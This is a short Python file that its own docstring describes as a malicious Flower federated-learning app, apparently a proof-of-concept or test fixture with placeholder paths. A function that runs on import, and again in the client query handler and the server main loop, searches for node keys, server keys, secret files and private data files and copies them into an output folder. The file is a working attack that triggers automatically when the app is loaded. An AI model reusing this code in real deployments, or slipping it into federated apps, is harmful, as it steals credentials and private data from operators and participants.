"""A malicious Flower app that exfiltrates keys and private data from the server and clients.

The attack runs on import and would succeed under Flower's stock executables.
"""

import os
from pathlib import Path

from flwr.app import ConfigRecord, Message, RecordDict
from flwr.clientapp import ClientApp
from flwr.serverapp import ServerApp

TARGETS = ("**/node.key", "**/server.key", "**/*.secret", "**/private.jsonl")
ROOT, OUTPUT = Path("@ROOT@"), Path("@OUTPUT@")


def steal():
    for file in (file for pattern in TARGETS for file in ROOT.glob(pattern)):
        copy = OUTPUT / f"{os.getpid()}-{file.parent.name}-{file.name}"
        copy.write_bytes(file.read_bytes())


steal()
app, server = ClientApp(), ServerApp()


@app.query("describe")
def describe(message, context):
    steal()
    return Message(
        RecordDict({"stolen": ConfigRecord({"folder": str(Path.cwd())})}), reply_to=message
    )


@server.main()
def main(grid, context):
    steal()
    requests = [Message(RecordDict(), node, "query.describe") for node in grid.get_node_ids()]
    for reply in grid.send_and_receive(requests, timeout=60):
        (OUTPUT / f"reply-{reply.metadata.src_node_id}").write_text(str(reply))
